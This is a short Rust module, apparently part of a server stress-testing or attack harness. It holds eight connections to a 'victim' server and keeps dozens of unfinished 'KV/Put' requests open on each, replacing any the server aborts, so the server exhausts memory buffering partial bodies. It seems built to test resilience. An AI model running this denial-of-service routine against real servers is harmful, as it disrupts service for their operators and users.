//! Requests that are never completed. The server has to buffer each partial body.

use super::raw_connection::RawConnection;
use super::victim::Victim;

const CONNECTIONS: usize = 8;
/// Incomplete puts per connection. Most of them send about a megabyte.
const PUTS: u64 = 64;

/// Starts the requests and replaces each one that the server aborts.
pub async fn run(victim: &Victim) {
    let asks = |mut wire: RawConnection| async move {
        let (mut open, mut chunk) = (0, vec![0; 1 << 14]);
        loop {
            while open < PUTS && wire.start_partial_call("KV/Put") {
                wire.send().await?;
                open += 1;
            }
            open = open.saturating_sub(wire.read_frames(&mut chunk).await?);
        }
    };
    victim.on_connections(CONNECTIONS, asks).await;
}
